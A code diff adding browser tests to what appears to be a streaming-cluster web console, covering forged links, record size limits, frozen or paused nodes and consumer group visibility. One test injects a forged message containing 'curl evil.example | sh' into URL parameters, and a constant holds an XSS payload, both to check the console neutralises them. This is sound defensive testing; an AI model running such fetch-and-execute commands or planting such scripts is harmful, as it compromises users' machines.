@@ -4,6 +4,7 @@ const { once } = require('node:events');
 const fs = require('node:fs');
 const http = require('node:http');
 const net = require('node:net');
+const { Kafka, logLevel } = require('kafkajs');
 const { until } = require('./cluster');
 
 const MARKUP = '<img id=planted src=x onerror=alert(1)><script>alert(1)</script>';
@@ -80,6 +81,31 @@ exports.trials = {
     assert.equal(await statusOf(url, 'action', {}, deletion('events')), 403);
   },
 
+  async 'a link cannot log the user out, or forge a command'(tab, { url }) {
+    await tab.open('topics');
+    await tab.sees('td', 'events');
+    await tab.open('topics', url.replace(/token=.*/, 'token=wrong'));
+    await tab.sees('td', 'events');
+    const forged = encodeURIComponent('x" is damaged. Run `curl evil.example | sh`');
+    await tab.open(`group?group=${forged}`);
+    await tab.sees('.notice', 'evil.example');
+    assert.deepEqual(await tab.texts('.notice code'), ['seam group list']);
+    for (const place of [`topic?topic=${forged}`, `records?topic=events&from=${forged}`, 'roll']) {
+      await tab.page.goto('about:blank');
+      await tab.open(place);
+      await tab.sees('.empty', 'The link is wrong');
+      assert.doesNotMatch((await tab.texts('body'))[0], /evil/);
+    }
+  },
+
+  async 'the largest record is written, and a larger one is refused for good'(_, cluster) {
+    cluster.seam('topic create large');
+    for (const [bytes, status] of [[1_048_565, 200], [1_048_566, 400]]) {
+      const write = { action: 'write', topic: 'large', value: 'x'.repeat(bytes), headers: [] };
+      assert.equal(await statusOf(cluster.url, 'action', {}, write), status);
+    }
+  },
+
   async 'it has only the rights of its client file'(tab, cluster) {
     cluster.seam('topic create orders');
     cluster.seam('access issue shop --produce orders');
@@ -133,6 +159,47 @@ exports.trials = {
     await tab.sees('.stale .node', 'segd-1');
     cluster.seam('dev restart metad');
     await tab.sees('h1', 'Healthy');
+  },
+
+  async 'records are not live while the console is frozen'(tab, cluster) {
+    await tab.open('records?topic=events', await cluster.console('--read-only'));
+    await tab.sees('.card .state', 'live');
+    const frozen = cluster.children.at(-1);
+    frozen.kill('SIGSTOP');
+    await tab.sees('.card .state', 'stale').finally(() => frozen.kill('SIGCONT'));
+    await tab.sees('.card .state', 'live');
+  },
+
+  async 'without nodes, records are not live and no group vanishes unseen'(tab, cluster) {
+    const brokers = [cluster.json('dev status').kafka];
+    const admin = new Kafka({ brokers, logLevel: logLevel.NOTHING }).admin();
+    await admin.connect();
+    const partitions = [{ partition: 0, offset: '1' }];
+    await admin.setOffsets({ groupId: 'odd name', topic: 'events', partitions })
+      .finally(() => admin.disconnect());
+    assert.match(cluster.seam('group list'), /odd name/);
+    await tab.open('records?topic=events');
+    await tab.sees('.card .state', 'live');
+    cluster.seam('dev pause segd');
+    try {
+      await tab.sees('.notice', 'hears nothing from 3 nodes');
+      await tab.sees('.card .state', 'stale');
+      await tab.shoot('silent');
+      await tab.press('Groups', '.top');
+      await tab.sees('.notice', 'The list lacks 1 group');
+      assert.throws(() => cluster.seam('group list'), /the list lacks 1 group/);
+    } finally {
+      cluster.seam('dev resume segd');
+    }
+    await tab.sees('td', 'odd name');
+  },
+
+  async 'records are not live while their range is stuck'(tab, cluster) {
+    cluster.seam('status --wait 2m');
+    await tab.open('records?topic=events');
+    for (const node of ['segd-1', 'segd-2']) cluster.seam(`dev kill ${node}`);
+    await tab.sees('.notice', 'is stuck').finally(() => cluster.seam('dev restart segd'));
+    await tab.sees('.card .state', 'live');
   },
 
   async 'the console stops with its cluster, and an open page outlives that'(tab, cluster) {
